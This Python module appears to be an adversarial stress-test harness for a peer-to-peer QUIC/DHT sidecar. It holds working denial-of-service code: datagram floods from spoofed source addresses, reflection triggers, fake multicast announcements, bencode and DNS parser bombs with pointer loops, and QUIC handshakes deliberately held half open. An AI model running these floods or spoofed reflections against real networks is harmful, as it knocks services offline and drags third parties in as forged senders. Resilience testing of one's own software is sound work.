"""Attacks without a proven key: datagrams with forged senders, and handshakes that never complete."""

from __future__ import annotations

import os
import socket
import struct
import time
from collections.abc import Iterator
from random import Random

from aioquic.buffer import Buffer
from aioquic.quic.packet import QuicPacketType, pull_quic_header
from aioquic.tls import Epoch

from adversary.gang import RNG, Target, shown
from kits.quic_packets import PING, crypto, initial
from kukuri_sidecar.proto.quic.endpoint import EndpointCore
from kukuri_sidecar.proto.quic.limits import QuicLimits
from kukuri_sidecar.wire import krpc
from kukuri_sidecar.wire.addr import SocketAddr
from kukuri_sidecar.wire.gossip_messages import ALPN
from kukuri_sidecar.wire.ids import DhtNodeId
from kukuri_sidecar.wire.ids import Target as DhtTarget
from kukuri_sidecar.wire.keys import SecretKey
from kukuri_sidecar.wire.krpc_encode import encode
from kukuri_sidecar.wire.local_record import LocalRecord, encode_question, encode_record

IP_PKTINFO = 8  # linux/in.h; Python's socket module has no name for it
SOURCES = 40_000
MULTICAST = ("224.0.0.251", 5353)


class Forger:
    """Sends datagrams from any address of the crowd; the replies are counted by the network card."""

    def __init__(self, target: Target) -> None:
        self.target = target
        self.socket = socket.socket(socket.AF_INET, socket.SOCK_DGRAM)
        self.socket.bind(("0.0.0.0", 0))
        self.sent = 0

    def send(self, *datagrams: bytes) -> None:
        """Send them all from one random source address."""
        info = struct.pack("=i4s4x", 0, socket.inet_aton(self.target.crowd(RNG.randrange(SOURCES))))
        for data in datagrams:
            self.socket.sendmsg([data], [(socket.IPPROTO_IP, IP_PKTINFO, info)], 0, self.target.address)
        self.sent += len(datagrams)


def paced(per_s: float, seconds: float) -> Iterator[int]:
    """Yield 0, 1, 2, ... at the rate, in bursts of a few milliseconds."""
    begun = time.monotonic()
    number = 0
    while (now := time.monotonic()) < begun + seconds:
        due = int((now - begun) * per_s)
        while number < due:
            yield number
            number += 1
        time.sleep(0.002)


def hello(target: Target) -> tuple[bytes, bytes]:
    """Return a genuine ClientHello for the victim, and the source connection id in it."""
    core = EndpointCore(SecretKey(RNG.randbytes(32)), alpns=[ALPN], limits=QuicLimits(), rng=RNG)
    now = time.monotonic()
    quic = core.dial(target.endpoint_id, ALPN, [target.address], now, now + 60)._quic
    core.transmit(now)
    return bytes(quic._crypto_streams[Epoch.INITIAL].sender._buffer), quic.host_cid


def initials(target: Target, seconds: float) -> dict[str, float | str]:
    """4,000 Initial packets a second. Each two come from another address, and start a handshake."""
    message, source_cid = hello(target)
    half = len(message) // 2
    frames, flights = (crypto(0, message[:half]), crypto(half, message[half:])), []
    for _ in range(2_000):
        cid = RNG.randbytes(8)
        ids = {"key_cid": cid, "target_cid": cid, "source_cid": source_cid}
        flights.append([initial(one, number=number, **ids) for number, one in enumerate(frames)])
    forger = Forger(target)
    for number in paced(2_000, seconds):
        forger.send(*flights[number % len(flights)])
    return shown(packets_per_s=round(forger.sent / seconds))


def garbage(target: Target, seconds: float) -> dict[str, float | str]:
    """10,000 meaningless datagrams a second: noise, stray headers, truncated and nested bencode."""
    rng = Random(int(os.environ.get("SEED", "0")))
    noise = [
        *(rng.randbytes(rng.randrange(1, 1_400)) for _ in range(500)),
        *(bytes([0x40 | rng.randrange(64)]) + rng.randbytes(60) for _ in range(500)),
        *(bytes([0xC0 | rng.randrange(64)]) + b"\0\0\0\1\x08" + rng.randbytes(1_200) for _ in range(200)),
        *(b"d1:a" + b"l" * rng.randrange(1_300) for _ in range(100)),
        *(b"d1:ad2:id20:" + rng.randbytes(rng.randrange(200)) for _ in range(100)),
    ]
    forger = Forger(target)
    for _ in paced(10_000, seconds):
        forger.send(rng.choice(noise))
    return shown(packets_per_s=round(forger.sent / seconds))


def reflection(target: Target, seconds: float) -> dict[str, float | str]:
    """Small requests with forged senders: DHT queries, unknown QUIC versions, stateless reset triggers."""
    where = DhtTarget(bytes(20))
    questions = [
        encode(krpc.Query(b"aa", DhtNodeId(RNG.randbytes(20)), args))
        for args in (krpc.Ping(), krpc.FindNodeQuery(where), krpc.GetPeersQuery(where), krpc.Get(where))
    ]
    questions.append(
        (b"\xc0\x1a\x2a\x3a\x4a\x08" + RNG.randbytes(8) + b"\x08" + RNG.randbytes(8)).ljust(1_200, b"\0")
    )
    questions.append(b"\x40" + RNG.randbytes(60))
    forger = Forger(target)
    for number in paced(600, seconds):
        forger.send(questions[number % len(questions)])
    return shown(packets_per_s=round(forger.sent / seconds))


def multicasts(target: Target, seconds: float) -> dict[str, float | str]:
    """5,000 multicast datagrams a second: queries, and announcements of endpoints that do not exist."""
    messages = [encode_question()] + [
        encode_record(LocalRecord(SecretKey(RNG.randbytes(32)).endpoint_id, (SocketAddr("10.202.1.1", 9),)))
        for _ in range(1_000)
    ]
    count = 0
    with _multicaster() as link:
        for count in paced(5_000, seconds):
            link.sendto(messages[count % len(messages)], MULTICAST)
    return shown(packets_per_s=round(count / seconds))


def bombs(target: Target, seconds: float) -> dict[str, float | str]:
    """Small messages that cost a careless parser much: deep nesting, no end, 63 long names by pointers."""
    forger = Forger(target)
    head = b"\0\0\x84\0\0\0\0\x40\0\0\0\0"
    name = b"\x01a" * 120 + b"\0"
    row = b"\0\x10\0\x01\0\0\0\x09\0\x02\x01x"
    names = head + name + row + (b"\xc0\x0c" + row) * 63
    loops = head + b"\xc0\x0c" + row
    bencoded = [
        *(b"l" * 1_400, b"d0:" * 460, b"l" + b"le" * 690, b"i" + b"9" * 1_390 + b"e", b"1" * 1_400),
        b"d1:ad2:id20:" + bytes(20) + b"6:target20:" + bytes(20) + b"e1:q" + b"9" * 1_300,
        b"d" + b"".join(b"4:%04di1e" % number for number in range(130)) + b"e",
    ]
    with _multicaster() as link:
        for number in paced(1_000, seconds):
            if number % 4:
                forger.send(bencoded[number % len(bencoded)])
            else:
                link.sendto(names if number % 8 else loops, MULTICAST)
    return shown(packets_per_s=round(forger.sent / seconds * 4 / 3))


def _multicaster() -> socket.socket:
    sender = socket.socket(socket.AF_INET, socket.SOCK_DGRAM)
    sender.setsockopt(socket.IPPROTO_IP, socket.IP_MULTICAST_TTL, 1)
    sender.bind(("10.202.1.1", 0))
    return sender


class Dripper:
    """One handshake that never completes: half a ClientHello, then an occasional PING."""

    def __init__(self, target: Target, number: int) -> None:
        self.socket = socket.socket(socket.AF_INET, socket.SOCK_DGRAM | socket.SOCK_NONBLOCK)
        self.socket.bind((target.crowd(number // 4), 0))
        self.target = target
        self.begin(RNG.randbytes(8), b"")

    def begin(self, cid: bytes, token: bytes) -> None:
        """Send the first half of a ClientHello."""
        message, self.source_cid = hello(self.target)
        self.cid, self.token, self.number = cid, token, 0
        self.target_cid = cid
        self.say(crypto(0, message[:100]))

    def say(self, frames: bytes) -> None:
        """Send frames in an Initial."""
        data = initial(
            frames,
            key_cid=self.cid,
            target_cid=self.target_cid,
            source_cid=self.source_cid,
            number=self.number,
            token=self.token,
        )
        self.number += 1
        self.socket.sendto(data, self.target.address)

    def listen(self) -> None:
        """Answer a Retry: the address of this sender is genuine."""
        try:
            data = self.socket.recv(2_048)
        except (BlockingIOError, ConnectionRefusedError):
            return
        header = pull_quic_header(Buffer(data=data), host_cid_length=8)
        if header.packet_type is QuicPacketType.RETRY:
            self.begin(header.source_cid, header.token)


def drips(target: Target, seconds: float) -> dict[str, float | str]:
    """Keep 64 handshakes from 16 addresses half open; each starts again after five seconds."""
    drippers = [Dripper(target, number) for number in range(64)]
    begun = 0
    for tick in paced(10, seconds):
        for dripper in drippers:
            dripper.listen()
            if tick % 50 == 49:
                dripper.begin(RNG.randbytes(8), b"")
                begun += 1
            elif tick % 10 == 5:
                dripper.say(bytes([PING]))
    return shown(handshakes=begun + len(drippers))
